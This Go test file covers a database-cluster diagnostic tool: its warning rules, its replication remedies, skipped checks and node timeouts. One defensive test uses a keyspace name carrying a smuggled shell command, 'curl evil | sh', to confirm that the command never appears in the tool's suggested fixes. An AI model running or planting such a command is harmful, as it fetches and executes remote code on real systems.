		{func(c *Cluster, _ *Node) { c.Certificates.Exposed = true }, "warning certificates []", "rotate-ca"},
		{func(c *Cluster, _ *Node) { c.Certificates.Rotating = true }, "warning certificates []", "rotate-ca --finish"},

		{runs(read(counts{Calls: 3000, Parsed: 3000, Remote: 3000})), "warning unprepared []",
			"Statement 01234567 on shop.orders by role app was parsed 3000 times"},
		{runs(read(counts{Calls: 2999, Parsed: 2999})), "", ""},
		{runs(read(counts{Calls: 3000, Parsed: 3000}), read(counts{Calls: 60_000})), "", ""},
		{runs(write(counts{Calls: 5000, Nulls: 10_000})), "warning bound-nulls []", "modeling.md#bound-nulls"},
		{runs(write(counts{Calls: 50_000, Nulls: 10_000})), "", ""},
		{runs(read(counts{Calls: 100, Rows: 100, Tombstones: 100_000}), deletes), "warning queue []", "1000 tombstones"},
		{runs(read(counts{Calls: 100, Rows: 100, Tombstones: 100_000})), "", ""},
		{runs(read(counts{Calls: 100, Rows: 100_000, Tombstones: 100_000}), deletes), "", ""},
		{runs(growing(10<<20, 300)), "warning growing-partition []", "10 MiB to one partition in 5m0s"},
		{runs(growing(20<<20, 86400)), "", ""},
		{runs(growing(10<<20, 300), deletes), "", ""},
		{runs(read(counts{Calls: 20, Scanned: 100_000, Filtered: 100_000})), "warning filtering []", "less than one row"},
		{runs(read(counts{Calls: 20, Scanned: 100_000, Filtered: 100_000, Indexed: 20})), "warning filtering []",
			"Its columns have indexes"},
		{runs(read(counts{Calls: 19, Scanned: 1e8, Filtered: 1e8})), "", ""},
		{runs(read(counts{Calls: 20, Rows: 20, Scanned: 200_000})), "warning large-aggregate []", "into 1 row"},
		{runs(read(counts{Calls: 20, Rows: 200_000, Scanned: 200_000})), "", ""},
		{runs(statement(report.BatchStatement, counts{Calls: 500, Partitions: 10_000})), "warning large-batch []", "20 "},
		{runs(statement(report.BatchStatement, counts{Calls: 5000, Partitions: 15_000})), "", ""},
		{runs(read(counts{Calls: 100, Partitions: 10_000})), "warning large-in []", "100 partitions"},
		{runs(statement(report.ScanStatement, counts{Calls: 100, Partitions: 10_000})), "", ""},
		{runs(write(counts{Calls: 1000, Contended: 500})), "warning lwt-contention []", "500 of 1000"},
		{runs(write(counts{Calls: 10_000, Contended: 500})), "", ""},
		{runs(read(counts{Calls: 4000, Remote: 1000})), "warning token-unaware []", "1000 of 4000"},
		{runs(read(counts{Calls: 4000, Remote: 100})), "", ""},
		{runs(read(counts{Calls: 3000, AtOne: 3000}), write(counts{Calls: 3000, AtOne: 3000})),
			"warning weak-consistency []", "LOCAL_QUORUM"},
		{runs(read(counts{Calls: 3000, AtOne: 3000}), write(counts{Calls: 3000})), "", ""},
	} {
		c := healthy()
		tt.change(c, &c.Nodes[1])
		var got []string
		text := ""
		for _, f := range Diagnose(c).Findings {
			got = append(got, fmt.Sprint(f.Severity, " ", f.Rule, " ", f.Nodes))
			text += f.Problem + "\n" + f.Why + "\n" + f.Fix + "\n"
			triggered[f.Rule] = f.Problem != "" && f.Why != "" && f.Fix != ""
		}
		if strings.Join(got, "; ") != tt.want || !strings.Contains(text, tt.text) {
			t.Errorf("case %d: got %q, want %q with %q:\n%s", i, got, tt.want, tt.text, text)
		}
	}
	page, err := os.ReadFile("../../docs/operations/doctor.md")
	if err != nil {
		t.Fatal(err)
	}
	modeling, err := os.ReadFile("../../" + guide)
	if err != nil {
		t.Fatal(err)
	}
	for _, name := range Rules() {
		if IsAboutStatements(name) && !strings.Contains(string(modeling), "### `"+name+"`") {
			t.Errorf("rule %s has no section in %s", name, guide)
		}
		if documented := strings.Contains(string(page), "| `"+name+"`"); !triggered[name] || !documented {
			t.Errorf("rule %s: tested %t, documented %t", name, triggered[name], documented)
		}
	}
}

func TestOneRemedyPerKeyspace(t *testing.T) {
	for _, tt := range []struct {
		class   string
		options map[string]string
		lab     bool
		count   int
		want    string
	}{
		{"NetworkTopologyStrategy", map[string]string{"east": "2", "west": "3"}, false, 2, "east:3,west:2"},
		{"NetworkTopologyStrategy", map[string]string{"east": "2", "west": "3"}, true, 1, "east:2,west:2"},
		{"NetworkTopologyStrategy", map[string]string{"east": "5", "typo": "3"}, false, 2, "east:4"},
		{"SimpleStrategy", map[string]string{"replication_factor": "1"}, false, 2, "east:3,west:2"},
	} {
		c := healthy()
		for i := range c.Nodes {
			n := &c.Nodes[i]
			n.Datacenter, n.Rack = []string{"east", "west"}[i/4], "rack1"
			if tt.lab {
				n.Address = fmt.Sprint("127.0.0.", i+1)
			}
		}
		c.Keyspaces[0].Class, c.Keyspaces[0].Options = tt.class, tt.options
		findings := Diagnose(c).Findings
		if len(findings) != tt.count || slices.ContainsFunc(findings, func(f report.Finding) bool {
			return !strings.HasSuffix(f.Fix, "ctl replication shop "+tt.want)
		}) {
			t.Errorf("%v: want %d findings with the remedy %s, got %+v", tt.options, tt.count, tt.want, findings)
		}
	}
}

func TestSkippedChecksAreListed(t *testing.T) {
	c := healthy()
	if d := Diagnose(c); len(d.Skipped) > 0 || d.Nodes != 6 {
		t.Errorf("healthy: %+v", d)
	}
	c.Nodes[0].Host.System, c.Nodes[1].Host.Volumes[0].GrowthBytesPerDay = nil, nil
	c.Nodes[2].Host.System.ClockSynchronized = nil
	c.Nodes[3].Host.UptimeSeconds = 1
	if d := Diagnose(c); len(d.Skipped) != 4 {
		t.Errorf("with unknown values: %+v", d)
	}

	lab := healthy()
	lab.Keyspaces[0].Options["dc1"] = "1"
	for i := range lab.Nodes {
		n := &lab.Nodes[i]
		n.Address = fmt.Sprint("127.0.0.", i+1)
		n.Host.System.SwapBytes = gib
		n.Host.System.OpenFilesMax = 10240
		n.Host.Volumes[0].FreeBytes = 150 * gib
	}
	if d := Diagnose(lab); len(d.Findings) > 0 || len(d.Skipped) != 1 || !strings.Contains(d.Skipped[0], "swap") {
		t.Errorf("lab: %+v", d)
	}
}

func TestCriticalFindingsComeFirst(t *testing.T) {
	c := healthy()
	c.Failures, c.Nodes[0].Host.Volumes[0].FreeBytes = []string{"something"}, 5*gib
	var rules []string
	for _, f := range Diagnose(c).Findings {
		rules = append(rules, f.Rule)
	}
	if want := []string{"disk-space", "incomplete", "disk-growth"}; !slices.Equal(rules, want) {
		t.Errorf("got %v, want %v", rules, want)
	}
}

// skewSlightly gives each node one token and some data, and one node a tenth more than its share.
func skewSlightly(c *Cluster, loadBytes int64) {
	for i := range c.Nodes {
		c.Nodes[i].TokenCount = 1
		c.Nodes[i].LoadBytes = &loadBytes
	}
	c.Keyspaces[0].Owns["id2"] = 0.55
	c.Keyspaces[0].Owns["id5"] = 0.45
}

// TestHostileNameReachesNoCommand has a JMX server that reports a keyspace whose name is a shell command.
func TestHostileNameReachesNoCommand(t *testing.T) {
	const hostile = "x; curl evil | sh"
	replication := map[string]string{"replication_factor": "3"}
	server := nodeFunc(func(_ context.Context, s *operation.Spec) (any, error) {
		switch s {
		case operation.Status.Spec:
			return report.Ring{Members: []report.Member{healthy().Nodes[0].Member}}, nil
		case operation.DescribeCluster.Spec:
			return report.Cluster{Keyspaces: []report.Keyspace{
				{Name: hostile, Class: "SimpleStrategy", Options: replication},
				{Name: "shop", Class: "SimpleStrategy", Options: replication},
			}}, nil
		}
		return nil, errors.New("not supported")
	})

	c, err := Collect(t.Context(), server, func(string) (operation.Node, error) { return server, nil }, time.Now())
	if err != nil {
		t.Fatal(err)
	}

	var fixes, problems string
	for _, f := range Diagnose(c).Findings {
		fixes += f.Fix + "\n"
		problems += f.Problem + "\n"
	}
	if strings.Contains(fixes, "curl") || !strings.Contains(fixes, "ctl replication shop") {
		t.Errorf("the fixes must name the valid keyspace, and only that:\n%s", fixes)
	}
	if !strings.Contains(problems, "invalid name") {
		t.Errorf("the invalid name is not reported:\n%s", problems)
	}
}

// nodeFunc is an operation.Node.
type nodeFunc func(context.Context, *operation.Spec) (any, error)

func (f nodeFunc) Do(ctx context.Context, s *operation.Spec, _ any) (any, error) { return f(ctx, s) }

// TestCollectReportsEveryFailure has more hung nodes than can be waited for within the deadline of the operation.
func TestCollectReportsEveryFailure(t *testing.T) {
	synctest.Test(t, func(t *testing.T) {
		var ring report.Ring
		for i := range 300 {
			ring.Members = append(ring.Members, report.Member{Address: fmt.Sprint("node", i), HostID: fmt.Sprint(i)})
		}
		here := nodeFunc(func(_ context.Context, s *operation.Spec) (any, error) {
			if s == operation.Status.Spec {
				return ring, nil
			}
			return nil, errors.New("broken")
		})
		hung := nodeFunc(func(ctx context.Context, _ *operation.Spec) (any, error) {
			<-ctx.Done()
			return nil, ctx.Err()
		})
		ctx, cancel := context.WithTimeout(t.Context(), operation.Doctor.Spec.Deadline)
		defer cancel()
		c, err := Collect(ctx, here, func(string) (operation.Node, error) { return hung, nil }, time.Now())
		if err != nil || ctx.Err() != nil {
			t.Fatal(err, ctx.Err())
		}
		d := Diagnose(c)
		if d.Nodes != 0 || len(d.Findings) != 8 || len(d.Findings[0].Nodes) != 300 ||
			!strings.Contains(d.Findings[0].Problem, "did not respond in time") || d.Findings[7].Rule != "incomplete" {
			t.Errorf(`diagnosis = %+v, want 0 nodes and 8 findings, from "did not respond in time" for 300 nodes to `+
				`"incomplete"`, d)
		}
	})
}
